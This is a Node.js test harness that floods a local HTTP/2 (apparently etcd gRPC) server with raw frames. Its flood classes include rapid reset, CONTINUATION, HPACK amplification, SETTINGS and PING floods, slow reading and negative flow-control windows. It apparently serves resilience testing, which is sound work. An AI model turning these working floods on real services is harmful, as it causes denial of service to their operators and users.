// A misbehaving client that sends raw HTTP/2 frames, and prints a JSON summary:
// `node flood.mjs PORT CLASS SECONDS [CONNECTIONS]`.
import { connect } from 'node:net';

const [port, kind, seconds, connections = '4'] = process.argv.slice(2);
/** The end time of the flood. It is set at the first connection, since start-up may be slow on a busy machine. */
let until = Infinity;
const done = { class: kind, connections: 0, bytes: 0, closed: 0, goaways: 0 };

const frame = (type, flags, id, payload = Buffer.alloc(0)) => {
  const out = Buffer.alloc(9 + payload.length);
  out.writeUIntBE(payload.length, 0, 3);
  out[3] = type;
  out[4] = flags;
  out.writeUInt32BE(id >>> 0, 5);
  out.set(payload, 9);
  return out;
};
const u32 = (v) => {
  const b = Buffer.alloc(4);
  b.writeUInt32BE(v >>> 0);
  return b;
};
const text = (s) => Buffer.concat([Buffer.from([s.length]), Buffer.from(s, 'latin1')]);
const block = (fields) => Buffer.concat(fields.flatMap(([n, v]) => [Buffer.from([0]), text(n), text(v)]));
const call = (path) =>
  block([
    [':method', 'POST'],
    [':scheme', 'http'],
    [':path', path],
    [':authority', 'x'],
    ['content-type', 'application/grpc'],
    ['te', 'trailers'],
  ]);
const range = call('/etcdserverpb.KV/Range');
const put = call('/etcdserverpb.KV/Put');
const watch = call('/etcdserverpb.Watch/Watch');
const message = (body) => Buffer.concat([Buffer.from([0]), u32(body.length), body]);
const page = block([
  [':method', 'POST'],
  [':scheme', 'http'],
  [':path', '/version'],
  [':authority', 'x'],
]);
/** A RangeRequest for all keys (key and range_end are both \0). */
const everything = message(Buffer.from([0x0a, 1, 0, 0x12, 1, 0]));
const start = Buffer.concat([Buffer.from('PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n'), frame(4, 0, 0)]);
const batch = (n, make) => Buffer.concat(Array.from({ length: n }, (_, i) => make(i)));
/** Returns a function that builds batches of `n` streams, with the increasing IDs that a connection requires. */
const streams = (n, make) => {
  let id = 1;
  return () =>
    batch(n, () => {
      const b = make(id);
      id += 2;
      return b;
    });
};
const constant = (b) => () => () => b;

/**
 * The kinds of flood. Each entry is called once per connection, and returns a function that builds the next batch of
 * frames to send after the HTTP/2 preface.
 */
const classes = {
  'rapid-reset': () =>
    streams(100, (id) =>
      Buffer.concat([
        frame(1, 4, id, range),
        frame(0, 1, id, message(Buffer.from([0x0a, 1, 97]))),
        frame(3, 0, id, u32(8)),
      ]),
    ),
  settings: constant(batch(200, () => frame(4, 0, 0, Buffer.concat([Buffer.from([0, 4]), u32(65_535)])))),
  ping: constant(batch(200, () => frame(6, 0, 0, Buffer.alloc(8)))),
  continuation: () => {
    let first = true;
    return () => {
      const more = batch(200, () => frame(9, 0, 1, Buffer.alloc(16)));
      const out = first ? Buffer.concat([frame(1, 0, 1, range), more]) : more;
      first = false;
      return out;
    };
  },
  'empty-data': () => {
    let first = true;
    return () => {
      const more = batch(200, () => frame(0, 0, 1));
      const out = first ? Buffer.concat([frame(1, 4, 1, watch), more]) : more;
      first = false;
      return out;
    };
  },
  priority: constant(batch(200, (i) => frame(2, 0, 1 + 2 * i, Buffer.alloc(5)))),
  'window-update': constant(batch(200, () => frame(8, 0, 0, u32(1)))),
  // Announces a 1.5 MB message, and then sends one byte per frame.
  fragments: () => {
    let first = true;
    return () => {
      const more = batch(500, () => frame(0, 0, 1, Buffer.from([7])));
      const head = Buffer.concat([
        frame(1, 4, 1, put),
        frame(0, 0, 1, Buffer.concat([Buffer.from([0]), u32(1_500_000)])),
      ]);
      const out = first ? Buffer.concat([head, more]) : more;
      first = false;
      return out;
    };
  },
  headers: () => {
    let id = 1;
    // Repeated references to one large HPACK entry make a small frame decode to a huge header list.
    const big = Buffer.concat([
      range,
      Buffer.from([0x40]),
      text('x'),
      Buffer.from([127, 0x81, 0x1e]),
      Buffer.alloc(4_000, 97),
      Buffer.alloc(4_000, 0xbe),
    ]);
    return () =>
      batch(4, () => {
        const b = frame(1, 5, id, big.subarray(0, 16_000));
        id += 2;
        return b;
      });
  },
  // Requests large responses, and never reads them.
  'slow-reader': () => streams(4, (id) => Buffer.concat([frame(1, 4, id, range), frame(0, 1, id, everything)])),
  // Makes the stream windows negative after the response bodies are sent but before END_STREAM, then ends the requests.
  'negative-windows': () => {
    const window = (bytes) => frame(4, 0, 0, Buffer.concat([Buffer.from([0, 4]), u32(bytes)]));
    let id = 1;
    let asked = false;
    return () => {
      asked = !asked;
      if (asked) return Buffer.concat([window(65_535), batch(20, (i) => frame(1, 4, id + 2 * i, page))]);
      const ends = batch(20, (i) => frame(0, 1, id + 2 * i));
      id += 40;
      return Buffer.concat([window(0), ends]);
    };
  },
  // Opens streams, and never finishes their requests.
  'open-streams': () => streams(100, (id) => frame(1, 4, id, put)),
  // The control case: uses CPU time but sends nothing, to show the effect of CPU contention alone.
  spin: constant(Buffer.alloc(0)),
  garbage: () => () => Buffer.from(Array.from({ length: 2_000 }, () => Math.floor(Math.random() * 256))),
};

function open() {
  if (Date.now() > until) return;
  const next = classes[kind]();
  const socket = connect(Number(port), '127.0.0.1');
  let alive = true;
  done.connections++;
  socket.on('connect', () => {
    begin();
    socket.write(start);
    pump();
  });
  const pump = () => {
    if (kind === 'spin') {
      for (const end = Date.now() + 20; Date.now() < end;);
      done.bytes++;
      setImmediate(pump);
      return;
    }
    while (alive && Date.now() < until) {
      const bytes = next();
      done.bytes += bytes.length;
      if (!socket.write(bytes)) break;
      if (['slow-reader', 'open-streams', 'negative-windows'].includes(kind)) {
        setTimeout(pump, 5);
        return;
      }
    }
    if (Date.now() >= until) socket.destroy();
  };
  socket.on('drain', () => setImmediate(pump));
  if (kind === 'slow-reader') socket.pause();
  else
    socket.on('data', (d) => {
      // Detect GOAWAY by its header bytes, without parsing the frames.
      if (d.length >= 9 && d.includes(Buffer.from([7, 0, 0, 0, 0, 0]))) done.goaways++;
    });
  const over = () => {
    if (!alive) return;
    alive = false;
    done.closed++;
    socket.destroy();
    setTimeout(open, 100);
  };
  socket.on('error', over);
  socket.on('end', over);
  socket.on('close', over);
  sockets.add(socket);
  socket.on('close', () => sockets.delete(socket));
}
const sockets = new Set();
function begin() {
  if (until !== Infinity) return;
  until = Date.now() + Number(seconds) * 1000;
  setTimeout(
    () => {
      console.log(JSON.stringify(done));
      process.exit(0);
    },
    Number(seconds) * 1000 + 50,
  );
}
for (let i = 0; i < Number(connections); i++) open();
